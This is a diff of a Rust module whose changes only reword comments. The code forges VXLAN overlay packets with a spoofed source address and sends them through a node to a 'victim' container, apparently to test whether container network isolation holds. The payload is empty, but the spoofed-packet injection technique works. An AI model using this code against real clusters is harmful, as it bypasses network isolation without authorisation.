@@ -1,27 +1,27 @@
-//! Packets wrapped as the nodes wrap them for each other (VXLAN, RFC 7348), by somebody who is no node.
+//! Forges the VXLAN packets (RFC 7348) that nodes exchange, from a sender that is not a node.
 
 use std::io;
 use std::net::{Ipv4Addr, SocketAddrV4, UdpSocket};
 
-/// Of the nodes' network, and its port.
+/// VNI and UDP port of the overlay network.
 const NETWORK: u32 = 2377;
 const PORT: u16 = 2377;
-/// Nobody listens there: the victim counts what comes.
+/// A closed UDP port. The victim only counts the packets that arrive.
 const CLOSED: u16 = 7;
 
-/// Sends a datagram to a container by its node, which takes it for another node's.
+/// Sends an encapsulated datagram to a container through its node, posing as another node.
 pub(crate) fn wrapped(node: &str, victim: &str) -> io::Result<()> {
     let (node, victim) = (address(node)?, address(victim)?);
     let mut packet = vec![8, 0, 0, 0];
     packet.extend((NETWORK << 8).to_be_bytes());
-    // The nodes' cards on that network are called by their addresses.
+    // Overlay MAC addresses are derived from the nodes' IP addresses.
     for card in [node, Ipv4Addr::LOCALHOST] {
         packet.extend([2, 0x42]);
         packet.extend(card.octets());
     }
     packet.extend([8, 0]);
     let mut head = [0x45, 0, 0, 28, 0, 0, 0, 0, 64, 17, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0];
-    // Its network's first address is the sender: the victim need not answer.
+    // Use the subnet's first address as the source, since no reply is needed.
     let [a, b, c, _] = victim.octets();
     head[12..16].copy_from_slice(&[a, b, c, 1]);
     head[16..].copy_from_slice(&victim.octets());
@@ -35,7 +35,7 @@ pub(crate) fn wrapped(node: &str, victim: &str) -> io::Result<()> {
     send(SocketAddrV4::new(node, PORT), &packet)
 }
 
-/// The same datagram the plain way.
+/// Sends the datagram directly, without encapsulation.
 pub(crate) fn plain(victim: &str) -> io::Result<()> {
     send(SocketAddrV4::new(address(victim)?, CLOSED), &[])
 }
